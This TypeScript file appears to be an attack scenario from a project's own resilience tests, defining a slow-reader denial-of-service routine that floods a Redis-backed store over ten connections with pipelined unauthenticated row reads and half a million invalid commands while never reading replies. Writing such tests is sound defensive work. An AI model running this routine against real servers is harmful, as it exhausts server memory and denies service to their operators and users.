import { setTimeout as pause } from 'node:timers/promises'
import { REDIS_PORT } from '../../../src/store/client/constants.ts'
import { type AttackSockets, type AttackTarget, encodeCommand } from './sockets.ts'

const CONNECTIONS = 10
/** With `ROW_LENGTH`, just below the size limit of a batch. */
const ROWS = 900
const ROW_LENGTH = 1000
const HOST = 'rogue'
const SESSION = '0abc'

/**
 * Pipelines requests and never reads the replies: `netq_rows`, which protocol 1 allowed without
 * authentication, and one-byte invalid commands, which have the largest reply per request byte.
 */
export async function runSlowReader(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const [host = ''] = servers
  const row = `{"a":"${'x'.repeat(ROW_LENGTH)}"}`
  const rows = Array.from({ length: ROWS }, (_, i) => `P\tlink\tswp${i}\t${row}`).join('\n')
  sockets.open(host, REDIS_PORT, true, (socket) => {
    const now = String(Date.now())
    socket.write(encodeCommand('FCALL', 'netq_hello', '0', HOST, SESSION, SESSION, now))
    socket.write(encodeCommand('FCALL', 'netq_push', '0', HOST, SESSION, '0', '1', now, '', rows))
  })
  await pause(300)
  const requests = encodeCommand('FCALL_RO', 'netq_rows', '0', 'link', HOST).repeat(1600)
  const invalidCommands = 'x\r\n'.repeat(500_000)
  await sockets.hold([{ host, port: REDIS_PORT }], CONNECTIONS, false, (socket) => {
    socket.write(requests)
    socket.write(invalidCommands)
  })
}
